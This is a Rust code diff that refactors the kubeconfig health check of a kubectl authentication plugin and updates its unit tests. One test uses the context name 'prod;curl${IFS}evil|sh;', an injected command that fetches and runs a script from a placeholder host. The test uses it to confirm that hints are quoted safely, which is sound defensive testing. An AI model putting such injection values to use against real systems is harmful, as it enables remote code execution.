@@ -8,10 +8,12 @@ use gatepass_client::text::escape::{Escaped, argument};
 use gatepass_client::text::hints::SETUP_HINT;
 use serde_json::Value;
 
-use super::{CheckResult, CheckStatus, MAX_HEAVY_CHECKS, NETWORK_HINT};
-use crate::clients::kubeconfig::{ClusterEntry, Config, KubeconfigError, User};
+use super::{CHECK_TIMEOUT, CheckResult, CheckStatus, MAX_HEAVY_CHECKS, NETWORK_HINT};
+use crate::clients::kubeconfig::{Context, User};
 use crate::clients::kubectl::{self, KubectlError};
+use crate::commands::context::Contexts;
 use crate::parallel::for_each_cluster_up_to;
+use crate::target::Target;
 
 const CHECK: &str = "kubeconfig";
 const REFUSAL_HINT: &str = "fix any failed check above, or log in again: kubectl gatepass login; \
@@ -20,15 +22,12 @@ const REFUSAL_HINT: &str = "fix any failed check above, or log in again: kubectl
 /// The inputs of the kubeconfig check. Most are results of other checks.
 #[derive(Clone, Copy, Default)]
 pub(super) struct LocalState<'a> {
-    /// The only context to check.
-    pub(super) context: Option<&'a str>,
-    pub(super) default_issuer: Option<&'a str>,
     /// The server URLs of break-glass kits that have no issuer. A context for such a server works
     /// only in an emergency, so it is not tested. The exception is a context whose server is its
     /// issuer's gateway.
     pub(super) break_glass_servers: &'a [&'a str],
-    /// The issuers for which this machine has a session.
-    pub(super) logged_in_issuers: &'a [&'a str],
+    /// The issuers and profiles for which this machine has a session.
+    pub(super) sessions: &'a [(&'a str, &'a str)],
     /// The issuers whose gateway accepts a client certificate without a gateway token.
     pub(super) certificate_gateways: &'a [String],
     /// The value of `PATH`.
@@ -36,33 +35,10 @@ pub(super) struct LocalState<'a> {
 }
 
 /// Checks each context that runs the plugin.
-pub(super) async fn check(
-    config: &Result<Config, KubeconfigError>,
-    local_state: &LocalState<'_>,
-) -> Vec<CheckResult> {
-    let config = match config {
-        Ok(config) => config,
-        Err(error @ KubeconfigError::Kubectl(_)) => {
-            let hint = "install kubectl in a directory of PATH, and make sure that you can read \
-                        the kubeconfig";
-            return vec![CheckResult::failed(CHECK, error.to_string(), hint)];
-        }
-        Err(error @ KubeconfigError::Unreadable(_)) => {
-            return vec![CheckResult::unknown(CHECK, error.to_string(), None)];
-        }
-    };
-
-    let mut plugin_contexts = Vec::new();
-    for entry in &config.contexts {
-        if let Some((user, cluster)) = config.user_and_cluster(&entry.context)
-            && user.uses_plugin()
-        {
-            plugin_contexts.push((entry.name.as_str(), user, cluster));
-        }
-    }
-
-    if let Some(context) = local_state.context {
-        plugin_contexts.retain(|(name, ..)| *name == context);
+pub(super) async fn check(contexts: &Contexts, local_state: &LocalState<'_>) -> Vec<CheckResult> {
+    let mut plugin_contexts: Vec<_> = contexts.all.iter().collect();
+    if let Some(context) = &contexts.named {
+        plugin_contexts.retain(|(entry, _)| entry.name == *context);
         if plugin_contexts.is_empty() {
             let message = format!(
                 "no context named {} uses kubectl-gatepass",
@@ -84,32 +60,42 @@ pub(super) async fn check(
         )];
     }
 
-    plugin_contexts.retain(|(_, user, cluster)| {
-        let uses_gateway = user
-            .issuer(cluster)
-            .is_some_and(|issuer| cluster.is_behind(issuer));
-        let is_break_glass_server = local_state
-            .break_glass_servers
-            .contains(&cluster.server.as_str());
-        uses_gateway || !is_break_glass_server
-    });
-
     let results = for_each_cluster_up_to(
         MAX_HEAVY_CHECKS,
         &plugin_contexts,
-        async |&(name, user, cluster)| {
-            let line = check_context(name, user, cluster, local_state).await;
-            let line = suggest_upgrade(line, user, cluster, local_state.certificate_gateways);
-            let issuer = user.issuer(cluster).or(local_state.default_issuer);
-            let uses_gateway = issuer.is_some_and(|issuer| cluster.is_behind(issuer));
-            let fallback =
-                (uses_gateway && line.state == CheckStatus::Failed).then(|| fallback_note(name));
-            once(line)
-                .chain(check_profile(name, user, cluster))
-                .chain(fallback)
+        async |(context, target)| match target {
+            Ok(target) => check_context(context, target, local_state).await,
+            Err(error) => {
+                let message = format!("context {}: {error}", Escaped(&context.name));
+                vec![CheckResult::failed(
+                    CHECK,
+                    message,
+                    error.hint().unwrap_or(SETUP_HINT.into()),
+                )]
+            }
         },
     );
     results.await.into_iter().flatten().collect()
+}
+
+async fn check_context(
+    context: &Context,
+    target: &Target,
+    local_state: &LocalState<'_>,
+) -> Vec<CheckResult> {
+    let server = context.cluster.server();
+    if !target.uses_gateway() && local_state.break_glass_servers.contains(&server) {
+        return Vec::new();
+    }
+
+    let line = check_access(context, target, local_state).await;
+    let line = suggest_repair(line, context, target, local_state.certificate_gateways);
+    let fallback = (target.uses_gateway() && line.state == CheckStatus::Failed)
+        .then(|| fallback_note(&context.name));
+    once(line)
+        .chain(check_profile(context))
+        .chain(fallback)
+        .collect()
 }
 
 fn fallback_note(context: &str) -> CheckResult {
@@ -121,17 +107,16 @@ fn fallback_note(context: &str) -> CheckResult {
     CheckResult::ok(CHECK, message)
 }
 
-async fn check_context(
-    name: &str,
-    user: &User,
-    cluster: &ClusterEntry,
+async fn check_access(
+    context: &Context,
+    target: &Target,
     local_state: &LocalState<'_>,
 ) -> CheckResult {
-    let issuer = user.issuer(cluster).or(local_state.default_issuer);
-    let has_session = |issuer: &str| {
+    let Context { name, user, .. } = context;
+    let has_session = |issuer| {
         local_state
-            .logged_in_issuers
-            .contains(&issuer.trim_end_matches('/'))
+            .sessions
+            .contains(&(issuer, &target.settings.profile))
     };
     let escaped_name = Escaped(name);
 
@@ -147,7 +132,7 @@ async fn check_context(
         );
     }
 
-    if !user.runs_this_program(local_state.search_path) {
+    if !user.exec.runs_this_program(local_state.search_path) {
         let message = format!(
             "context {escaped_name} was not tested, because its exec command is a different \
              executable"
@@ -159,7 +144,7 @@ async fn check_context(
         );
     }
 
-    if issuer.is_some_and(|issuer| !has_session(issuer)) {
+    if target.issuer().is_some_and(|issuer| !has_session(issuer)) {
         let message =
             format!("context {escaped_name} was not tested, because you are not logged in");
         let context = argument(name, "CONTEXT");
@@ -170,8 +155,7 @@ async fn check_context(
         );
     }
 
-    let uses_gateway = issuer.is_some_and(|issuer| cluster.is_behind(issuer));
-    let line = interpret_whoami(name, uses_gateway, whoami(name).await);
+    let line = interpret_whoami(name, target.uses_gateway(), whoami(name).await);
     if line.state == CheckStatus::Failed || !lacks_permissions(name).await {
         return line;
     }
@@ -188,8 +172,12 @@ async fn check_context(
 /// Whether the user may access no resource other than the self-reviews that Kubernetes allows every
 /// user. Returns `false` if the API server does not list the user's permissions.
 async fn lacks_permissions(context: &str) -> bool {
-    let context = format!("--context={context}");
-    let output = kubectl::run(&["auth", "can-i", "--list", "--no-headers", &context]).await;
+    let output = kubectl::query(
+        context,
+        &["auth", "can-i", "--list", "--no-headers"],
+        CHECK_TIMEOUT,
+    )
+    .await;
     output.is_ok_and(|table| {
         let table = String::from_utf8_lossy(&table);
         // The first column is the resource. It is empty in a rule for a non-resource URL.
@@ -201,9 +189,15 @@ async fn lacks_permissions(context: &str) -> bool {
 
 /// Warns if only the cluster entry names the profile, because most client libraries do not pass
 /// that entry to the plugin.
-fn check_profile(name: &str, user: &User, cluster: &ClusterEntry) -> Option<CheckResult> {
-    let profile = user.profile(cluster)?;
-    if user.names_profile() {
+fn check_profile(context: &Context) -> Option<CheckResult> {
+    let Context {
+        name,
+        user,
+        cluster,
+        ..
+    } = context;
+    let profile = cluster.setting("profile")?;
+    if !user.exec.provide_cluster_info || user.exec.sets("profile") {
         return None;
     }
 
@@ -221,26 +215,35 @@ fn check_profile(name: &str, user: &User, cluster: &ClusterEntry) -> Option<Chec
     Some(CheckResult::warning(CHECK, message, hint))
 }
 
-/// Suggests running `setup` again if client libraries cannot use the context's user entry. The
-/// result keeps its status, because kubectl is unaffected.
-fn suggest_upgrade(
+/// Names the gateway if the context bypasses it and is refused. Suggests running `setup` again if
+/// client libraries cannot use the context's user entry. The result keeps its status.
+fn suggest_repair(
     line: CheckResult,
-    user: &User,
-    cluster: &ClusterEntry,
+    context: &Context,
+    target: &Target,
     certificate_gateways: &[String],
 ) -> CheckResult {
-    let Some(issuer) = user.issuer(cluster) else {
+    let Some(issuer) = target.issuer() else {
         return line;
     };
+    let has_gateway = certificate_gateways.iter().any(|gateway| gateway == issuer);
+
     if line.state == CheckStatus::Failed {
-        return line;
+        if !has_gateway || target.uses_gateway() || !kubectl::is_unauthorized(&line.message) {
+            return line;
+        }
+        let hint = format!(
+            "the cluster entry's `server` must be the gateway {issuer}, not the API server; use \
+             the context that this command writes: kubectl gatepass setup {}",
+            argument(issuer, "URL")
+        );
+        return CheckResult::failed(CHECK, line.message, hint);
     }
 
-    let lacks_gateway_flag = certificate_gateways
-        .iter()
-        .any(|gateway| cluster.is_behind(gateway))
-        && !user.declares_gateway();
-    if user.names_issuer() && !lacks_gateway_flag {
+    let lacks_issuer_flag =
+        context.cluster.setting("issuer").is_some() && !context.user.exec.sets("issuer");
+    let lacks_gateway_flag = has_gateway && target.uses_gateway() && !target.declares_gateway;
+    if !lacks_issuer_flag && !lacks_gateway_flag {
         return line;
     }
 
@@ -274,13 +277,12 @@ fn other_credential(user: &User) -> Option<&'static str> {
 }
 
 async fn whoami(context: &str) -> Result<Vec<u8>, KubectlError> {
-    let context = format!("--context={context}");
-    let output = kubectl::run(&["auth", "whoami", "-o", "json", &context]).await;
+    let output = kubectl::query(context, &["auth", "whoami", "-o", "json"], CHECK_TIMEOUT).await;
     match output {
         // If the server rejects every request, kubectl reports that the SelfSubjectReview API is
         // not enabled. A request for `/api` returns the real error.
         Err(KubectlError::Failed(stderr)) if stderr.contains("not enabled") => {
-            let api_output = kubectl::run(&["get", "--raw=/api", &context]).await;
+            let api_output = kubectl::query(context, &["get", "--raw=/api"], CHECK_TIMEOUT).await;
             api_output.and(Err(KubectlError::Failed(stderr)))
         }
         output => output,
@@ -295,6 +297,11 @@ fn interpret_whoami(
     match output {
         Ok(review) => describe_identity(context, &review),
         Err(KubectlError::Failed(stderr)) => describe_failure(context, uses_gateway, &stderr),
+        Err(error @ KubectlError::Spawn(_)) => CheckResult::failed(
+            CHECK,
+            error.to_string(),
+            "install kubectl in a directory of PATH",
+        ),
         Err(error) => describe_failure(context, uses_gateway, &error.to_string()),
     }
 }
@@ -357,8 +364,15 @@ mod tests {
     use serde_json::json;
 
     use super::*;
+    use crate::clients::kubeconfig::Config;
+    use crate::target::tests::with_resolver;
 
     const ISSUER: &str = "https://i.example.com";
+
+    fn contexts(config: &Value) -> Contexts {
+        let config = Config::parse(&config.to_string()).unwrap();
+        with_resolver(|resolver| Contexts::new(config, None, resolver))
+    }
 
     /// Checks a kubeconfig whose user entry has `field` in addition to `exec`. No test that uses
     /// this function runs kubectl.
@@ -371,7 +385,7 @@ mod tests {
             "kubectl-gatepass",
         );
         config["users"][0]["user"][field] = "x".into();
-        let config = Ok(serde_json::from_value(config).unwrap());
+        let config = contexts(&config);
         let local_state = LocalState {
             break_glass_servers: &["break-glass-server"],
             ..LocalState::default()
@@ -401,17 +415,13 @@ mod tests {
     #[cfg(unix)]
     #[test]
     fn quotes_context_name_in_hint() {
-        let config = entries(
+        let config = gatepass_api::kubeconfig::entries_with_issuer(
             "prod;curl${IFS}evil|sh;",
             &json!({"server": "s"}),
             "kubectl-gatepass",
+            ISSUER,
         );
-        let config = Ok(serde_json::from_value(config).unwrap());
-        let local_state = LocalState {
-            default_issuer: Some(ISSUER),
-            ..LocalState::default()
-        };
-        let lines = block_on(check(&config, &local_state)).unwrap();
+        let lines = block_on(check(&contexts(&config), &LocalState::default())).unwrap();
         let hint = lines[0].hint.as_ref().expect("a login hint");
         assert_eq!(
             hint,
@@ -438,7 +448,7 @@ mod tests {
             );
             config["users"][0]["user"]["exec"]["args"] =
                 json!([&["get-credential"], args].concat());
-            let config = Ok(serde_json::from_value(config).unwrap());
+            let config = contexts(&config);
             let local_state = LocalState {
                 certificate_gateways: gateways,
                 ..LocalState::default()
@@ -474,7 +484,7 @@ mod tests {
                 "kubectl-gatepass",
             );
             config["users"][0]["user"]["exec"]["args"] = json!(args);
-            let config = Ok(serde_json::from_value(config).unwrap());
+            let config = contexts(&config);
             let lines = block_on(check(&config, &LocalState::default())).unwrap();
             let mut hints = lines.iter().filter_map(|line| line.hint.as_ref());
             assert_eq!(
@@ -488,7 +498,7 @@ mod tests {
     #[test]
     fn does_not_run_impostor_program() {
         let config = entries("prod", &json!({"server": "s"}), "./kubectl-gatepass");
-        let config = Ok(serde_json::from_value(config).unwrap());
+        let config = contexts(&config);
         let lines = block_on(check(&config, &LocalState::default())).unwrap();
         let [line] = &lines[..] else {
             panic!("{lines:?}")
@@ -552,7 +562,7 @@ mod tests {
     fn warns_about_empty_kubeconfig() {
         let empty: Value =
             json!({"kind": "Config", "clusters": null, "users": null, "contexts": null});
-        let empty = Ok(serde_json::from_value(empty).unwrap());
+        let empty = contexts(&empty);
         let lines = block_on(check(&empty, &LocalState::default())).unwrap();
         assert_eq!(lines[0].state, CheckStatus::Warning);
     }
